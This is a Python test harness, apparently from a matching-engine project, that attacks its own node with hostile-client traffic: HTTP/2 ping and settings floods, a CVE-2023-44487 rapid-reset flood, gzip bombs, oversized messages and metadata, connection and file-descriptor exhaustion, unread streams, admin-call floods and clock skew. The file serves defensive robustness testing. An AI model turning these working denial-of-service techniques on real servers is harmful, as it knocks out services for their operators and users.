"""What hostile clients do to a node: each attack goes on until it is cancelled.

``python attacks.py TARGET SECONDS NAME...`` prints an empty line, waits for the end of its input, runs the attacks at
the same time, and prints how often each was tried.  ``TARGET`` is a :class:`Target` in JSON.
"""

from __future__ import annotations

import asyncio
import itertools
import json
import os
import random
import resource
import signal
import struct
import sys
import time
from collections.abc import AsyncIterator, Awaitable, Callable, Iterator
from contextlib import aclosing, asynccontextmanager, suppress

import grpc
import msgspec

from matchengine.exchange.layout import BATCH_HEADER, COMMAND, KIND_ORDERS, MAX_COMMANDS, VERSION
from matchengine.exchange.types import CommandType, OrdType, Side, TimeInForce
from matchengine.replication.auth.contexts import client_context
from matchengine.replication.auth.directory import TlsDirectory
from matchengine.replication.auth.identity import ANY_NODE, AccessRole
from matchengine.replication.auth.method_roles import _METHODS, READS
from matchengine.replication.contracts.reads import MAX_READS
from matchengine.replication.transport.bundles import MAX_MESSAGES
from matchengine.util.compression import compress
from matchengine.util.system import allow_files
from matchengine.v1 import exchange_pb2 as pb
from matchengine.v1 import machine_pb2
from matchengine.v1.cluster_pb2 import StatusRequest
from matchengine.v1.cluster_pb2_grpc import ClusterStub
from matchengine.v1.exchange_pb2_grpc import FeedsStub, MarketDataStub, OrderEntryStub
from matchengine.v1.machine_pb2_grpc import SessionsStub
from matchengine.v1.reads_pb2 import ReadCall, ReadsRequest
from matchengine.v1.reads_pb2_grpc import ReadsStub
from matchengine.venue.client.exchange import ExchangeClient
from matchengine.wire.raft_admin_pb2 import AddNonvoterRequest, SnapshotRequest
from matchengine.wire.raft_admin_pb2_grpc import RaftAdminStub


class Target(msgspec.Struct):
    """A node with the instrument ACME; ``tls`` is the attacker's certificate, ``orders`` the size of a large book."""

    address: str
    process_id: int
    tls: str = ""
    orders: int = 1_000_000
    order_entry: str = ""


#: One attempt after the other; each yields when it has begun another one.
Attack = Callable[[Target], AsyncIterator[None]]
ATTACKS: dict[str, Attack] = {}
SWEEPS = "sweeps of a large book"
#: Those that begin with a large book.
ON_LARGE_BOOK = ("state hashes of a large book", SWEEPS)

PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
DATA, HEADERS, RESET, SETTINGS, PING, WINDOW_UPDATE = 0, 1, 3, 4, 6, 8
#: The beginning of a TLS handshake: a record of 512 bytes with a ClientHello.
TLS_HELLO = bytes.fromhex("160301020001") + bytes(511)
MEBIBYTE = 1024 * 1024


def attack(name: str) -> Callable[[Attack], Attack]:
    def add(function: Attack) -> Attack:
        ATTACKS[name] = function
        return function

    return add


# --- bytes -----------------------------------------------------------------------------------


@asynccontextmanager
async def connection(
    target: Target, *, is_secure: bool = False
) -> AsyncIterator[tuple[asyncio.StreamReader, asyncio.StreamWriter]]:
    host, _, port = target.address.rpartition(":")
    context = client_context(TlsDirectory(target.tls)) if is_secure else None
    if context:
        context.set_alpn_protocols(["h2"])
    async with asyncio.timeout(1):  # the backlog may be full
        reader, writer = await asyncio.open_connection(
            host, int(port), ssl=context, server_hostname=context and ANY_NODE
        )
    try:
        yield reader, writer
    finally:
        writer.transport.abort()


async def send_and_leave(target: Target, data: bytes) -> None:
    with suppress(OSError, TimeoutError):
        async with connection(target) as (reader, writer), asyncio.timeout(0.5):
            writer.write(data)
            await reader.read()


@attack("random bytes")
async def random_bytes(target: Target) -> AsyncIterator[None]:
    chance = random.Random(1)
    while True:
        await asyncio.gather(*(send_and_leave(target, chance.randbytes(chance.randrange(1, 5000))) for _ in range(20)))
        yield


@attack("HTTP/1.1 and TLS on the port")
async def other_protocols(target: Target) -> AsyncIterator[None]:
    web = f"GET / HTTP/1.1\r\nHost: {target.address}\r\n\r\n".encode()
    while True:
        await asyncio.gather(*(send_and_leave(target, data) for data in (web, TLS_HELLO) * 10))
        yield


@attack("idle connections")
async def idle_connections(target: Target) -> AsyncIterator[None]:
    """Without an end: what the node closes is opened anew."""
    open_ones = []
    host, _, port = target.address.rpartition(":")
    try:
        while True:
            with suppress(OSError, TimeoutError):
                async with asyncio.timeout(1):
                    open_ones.append(await asyncio.open_connection(host, int(port)))
            if len(open_ones) == 5000:
                open_ones.pop(0)[1].close()
            yield
    finally:
        for _, writer in open_ones:
            writer.close()


@attack("descriptors at their limit of 256")
def few_descriptors(target: Target) -> AsyncIterator[None]:
    resource.prlimit(target.process_id, resource.RLIMIT_NOFILE, (256, 256))
    return idle_connections(target)


def at_order_entry(target: Target) -> Target:
    return msgspec.structs.replace(target, address=target.order_entry)


@attack("random bytes at order entry")
def random_frames(target: Target) -> AsyncIterator[None]:
    return random_bytes(at_order_entry(target))


@attack("idle connections at order entry")
def idle_at_order_entry(target: Target) -> AsyncIterator[None]:
    return idle_connections(at_order_entry(target))


# --- HTTP/2 ----------------------------------------------------------------------------------


def frame(kind: int, payload: bytes, *, flags: int = 0, stream: int = 0) -> bytes:
    return struct.pack(">I", len(payload))[1:] + struct.pack(">BBI", kind, flags, stream) + payload


def request_headers(path: str) -> bytes:
    """The headers of a call, packed without compression (RFC 7541, section 6.2.2)."""

    def text(value: str) -> bytes:
        return bytes([len(value)]) + value.encode()

    named = {"content-type": "application/grpc", "te": "trailers"}
    others = b"".join(b"\0" + text(name) + text(value) for name, value in named.items())
    return b"\x83\x86\x04" + text(path) + b"\x01" + text("localhost") + others


async def flood(target: Target, frames: Iterator[bytes], at_once: int = 200) -> AsyncIterator[None]:
    """Send frames as fast as the node takes them, on one connection after the other."""
    while True:
        with suppress(OSError, TimeoutError):
            async with connection(target, is_secure=bool(target.tls)) as (reader, writer):
                writer.write(PREFACE + frame(SETTINGS, b""))
                unread = asyncio.create_task(reader.read())
                try:
                    while not unread.done():
                        writer.write(b"".join(itertools.islice(frames, at_once)))
                        async with asyncio.timeout(1):  # gRPC stops reading some connections, and leaves them open
                            await writer.drain()
                        await asyncio.sleep(0)
                        yield
                finally:
                    unread.cancel()
                    await asyncio.gather(unread, return_exceptions=True)
        yield


@attack("a flood of pings")
def pings(target: Target) -> AsyncIterator[None]:
    return flood(target, itertools.repeat(frame(PING, bytes(8))))


@attack("a flood of settings")
def settings(target: Target) -> AsyncIterator[None]:
    return flood(target, itertools.repeat(frame(SETTINGS, struct.pack(">HI", 4, 65535))))


@attack("calls that are reset at once")
def rapid_reset(target: Target) -> AsyncIterator[None]:
    """CVE-2023-44487."""
    headers = request_headers("/matchengine.v1.Cluster/Status")
    cancel = struct.pack(">I", 8)
    streams = itertools.count(1, 2)
    return flood(
        target,
        (frame(HEADERS, headers, flags=4, stream=n) + frame(RESET, cancel, stream=n) for n in streams),
        at_once=50,
    )


def incomplete_call(path: str, stream: int, size: int) -> bytes:
    """A call with the first ``size`` bytes of a request of 4 MB."""
    body = b"\0" + struct.pack(">I", 4_000_000) + bytes(size)
    pieces = (frame(DATA, body[at : at + 16_000], stream=stream) for at in range(0, len(body), 16_000))
    return frame(HEADERS, request_headers(path), flags=4, stream=stream) + b"".join(pieces)


# --- calls -----------------------------------------------------------------------------------


def channel(target: Target) -> grpc.aio.Channel:
    """Without the limits that the library's channels keep to."""
    options = [("grpc.use_local_subchannel_pool", 1)]
    if not target.tls:
        return grpc.aio.insecure_channel(target.address, options)
    own = TlsDirectory(target.tls).current
    credentials = grpc.ssl_channel_credentials(own.authorities, own.key, own.certificate)
    return grpc.aio.secure_channel(target.address, credentials, [*options, ("grpc.ssl_target_name_override", ANY_NODE)])


async def calls(
    target: Target, call: Callable[[grpc.aio.Channel], Awaitable[object]], at_once: int = 64
) -> AsyncIterator[None]:
    """``at_once`` calls in flight, all the time."""
    async with channel(target) as opened:

        async def attempt() -> None:
            with suppress(grpc.aio.AioRpcError):
                await call(opened)

        while True:
            await asyncio.gather(*(attempt() for _ in range(at_once)))
            yield


@attack("messages of 64 MiB")
def large_messages(target: Target) -> AsyncIterator[None]:
    data = bytes(64 * MEBIBYTE)
    return calls(target, lambda opened: opened.unary_unary("/matchengine.v1.Machine/Apply")(data, timeout=5), 4)


@attack("small messages that expand")
def gzip_bombs(target: Target) -> AsyncIterator[None]:
    data = bytes(8 * MEBIBYTE)

    async def call(opened: grpc.aio.Channel) -> object:
        send = opened.unary_unary("/matchengine.v1.Machine/Apply")
        return await send(data, timeout=5, compression=grpc.Compression.Gzip)

    return calls(target, call, 4)


@attack("large metadata")
def large_metadata(target: Target) -> AsyncIterator[None]:
    metadata = tuple((f"key-{n}", "x" * 7000) for n in range(20))
    return calls(target, lambda opened: ClusterStub(opened).Status(StatusRequest(), metadata=metadata, timeout=5))


@attack("sessions without end")
def sessions(target: Target) -> AsyncIterator[None]:
    names = (f"hostile-{n}" for n in itertools.count())
    request = machine_pb2.OpenSessionRequest
    return calls(target, lambda opened: SessionsStub(opened).Open(request(client_name=next(names)), timeout=5))


@attack("state hashes of a large book")
@attack("state hashes")
def state_hashes(target: Target) -> AsyncIterator[None]:
    return calls(target, lambda opened: ClusterStub(opened).Status(StatusRequest(state_hash=True), timeout=5))


@attack("snapshots")
def snapshots(target: Target) -> AsyncIterator[None]:
    return calls(target, lambda opened: RaftAdminStub(opened).Snapshot(SnapshotRequest(), timeout=5))


@attack("every administration call")
def administration(target: Target) -> AsyncIterator[None]:
    """All that need an administrator, and all of RaftAdmin; but not Shutdown, which is meant to stop the node."""
    paths = [path for path, role in _METHODS.items() if role is AccessRole.ADMIN or path.startswith("/RaftAdmin/")]
    paths.remove("/RaftAdmin/Shutdown")
    in_turn = itertools.cycle(paths)

    async def call(opened: grpc.aio.Channel) -> None:
        path = next(in_turn)
        async for _ in opened.unary_stream(path)(administration_request(path), timeout=5):
            pass

    return calls(target, call)


def administration_request(path: str) -> bytes:
    """Members come and go, except for voters: one that does not exist would end the quorum.  Others are empty."""
    if not path.endswith(("/AddNonvoter", "/DemoteVoter", "/RemoveServer")):
        return b""
    return AddNonvoterRequest(id="nobody", address="127.0.0.1:1").SerializeToString()


@attack("reads of a book")
def reads(target: Target) -> AsyncIterator[None]:
    return calls(target, lambda opened: MarketDataStub(opened).Depth(pb.DepthRequest(symbol="ACME"), timeout=5))


@attack("shared reads that are not read")
def unread_results(target: Target) -> AsyncIterator[None]:
    """Streams of full messages with every method and no deadline, whose client takes no result."""
    book = pb.DepthRequest(symbol="ACME").SerializeToString()
    methods = itertools.islice(itertools.cycle(sorted(READS)), MAX_READS)
    message = ReadsRequest(reads=[ReadCall(method=each, request=book * each.endswith("/Depth")) for each in methods])

    async def call(opened: grpc.aio.Channel) -> None:
        stream = ReadsStub(opened).Stream(timeout=2)
        with suppress(asyncio.InvalidStateError):  # the node may end a stream while its client sends
            while True:
                await stream.write(message)

    return calls(target, call)


@attack("1,000 subscribers that do not read")
async def silent_subscribers(target: Target) -> AsyncIterator[None]:
    async with channel(target) as opened:
        _streams = [FeedsStub(opened).Book(pb.BookRequest(symbol="ACME")) for _ in range(1000)]
        while True:
            await asyncio.sleep(0.1)
            yield


@attack("subscribers that come and go")
async def changing_subscribers(target: Target) -> AsyncIterator[None]:
    async with channel(target) as opened:
        streams = []
        while True:
            streams.append(FeedsStub(opened).Book(pb.BookRequest(symbol="ACME")))
            if len(streams) > 1000:
                streams.pop(0).cancel()
            await asyncio.sleep(0)
            yield


@attack("answers that are not read")
async def unread_answers(target: Target) -> AsyncIterator[None]:
    """Streams of orders whose client takes no answer, and acknowledges none."""
    async with channel(target) as opened:
        for name in itertools.count():
            # The node may end a stream while its client sends.
            with suppress(grpc.aio.AioRpcError, asyncio.InvalidStateError, TimeoutError):
                async with asyncio.timeout(1):
                    opening = machine_pb2.OpenSessionRequest(client_name=f"unread-{name % 50}")
                    session = (await SessionsStub(opened).Open(opening)).session_id
                    stream = OrderEntryStub(opened).Stream()
                    for sequence in range(1, 500):
                        order = pb.NewOrder(
                            symbol="ACME", cl_ord_id=sequence, side=pb.SIDE_BUY, quantity="1", price="1"
                        )
                        commands = [pb.Command(account=66, new_order=order)] * 100
                        await stream.write(
                            pb.SubmitRequest(session_id=session, sequence=sequence, commands=commands, slices=True)
                        )
            yield


@attack("bundles that expand")
async def bundles(target: Target) -> AsyncIterator[None]:
    """Each message has a few KiB, and holds 16 full batches.  Their answers, a hundred times as large, are not read."""
    cancels = BATCH_HEADER.pack(VERSION, KIND_ORDERS, 0, MAX_COMMANDS)
    cancels += COMMAND.pack(CommandType.CANCEL, 0, 0, 0, 1, 69, 0, 0, 1, 0, 0) * MAX_COMMANDS
    async with channel(target) as opened:
        for name in itertools.count():
            with suppress(grpc.aio.AioRpcError, asyncio.InvalidStateError, TimeoutError):
                async with asyncio.timeout(1):
                    opening = machine_pb2.OpenSessionRequest(client_name=f"bundles-{name % 50}")
                    session = (await SessionsStub(opened).Open(opening)).session_id
                    requests = (
                        pb.SubmitRequest(session_id=session, sequence=n, packed=cancels, slices=True)
                        for n in itertools.count(1)
                    )
                    blocks = (compress(request.SerializeToString()) for request in requests)
                    stream = OrderEntryStub(opened).Stream()
                    while True:
                        bundle = itertools.islice(blocks, MAX_MESSAGES)
                        await stream.write(pb.SubmitRequest(takes_bundles=True, bundle=bundle))
            yield


# --- the exchange ----------------------------------------------------------------------------


def batch(side: Side, account: int, numbers: range, quantity: int) -> bytes:
    """Orders in ACME at 100.00, above the bids of the innocent client."""
    terms = OrdType.LIMIT | TimeInForce.GTC << 4
    orders = (COMMAND.pack(CommandType.NEW, side, terms, 0, 1, account, 0, n, 0, 10_000, quantity) for n in numbers)
    return BATCH_HEADER.pack(VERSION, KIND_ORDERS, 0, len(numbers)) + b"".join(orders)


async def fill_book(client: ExchangeClient, orders: int, first: int = 1) -> AsyncIterator[None]:
    """Offer one lot in each of so many orders; yields after each batch."""
    numbers = range(first, first + orders)
    for start in range(0, orders, MAX_COMMANDS):
        await client.apply(batch(Side.SELL, 67, numbers[start : start + MAX_COMMANDS], 1))
        yield


@attack(SWEEPS)
async def sweeps(target: Target) -> AsyncIterator[None]:
    async with ExchangeClient(target.address, tls=target.tls, timeout_s=60) as client:
        for number in itertools.count(1):
            await client.apply(batch(Side.BUY, 68, range(number, number + 1), target.orders))
            async for _ in fill_book(client, target.orders, 1 + number * target.orders):
                yield


@attack("a clock a day off")
async def wrong_clock(target: Target) -> AsyncIterator[None]:
    """The clock of the node jumps, since clients tell it no time; see ``skewed_node.py``."""
    while True:
        os.kill(target.process_id, signal.SIGURG)
        await asyncio.sleep(0.5)
        yield


async def run(name: str, target: Target, seconds: float) -> int:
    """Attack for a time, and at least once; returns the number of attempts."""
    attempts, end = 0, time.monotonic() + seconds
    async with aclosing(ATTACKS[name](target)) as attacking:
        async for _ in attacking:
            attempts += 1
            if time.monotonic() > end:
                break
    return attempts


async def run_all(names: list[str], target: Target, seconds: float) -> None:
    counts = await asyncio.gather(*(run(name, target, seconds) for name in names))
    print(json.dumps(dict(zip(names, counts, strict=True))), flush=True)


if __name__ == "__main__":
    allow_files()
    print(flush=True)
    sys.stdin.read()
    asyncio.run(run_all(sys.argv[3:], msgspec.json.decode(sys.argv[1], type=Target), float(sys.argv[2])))
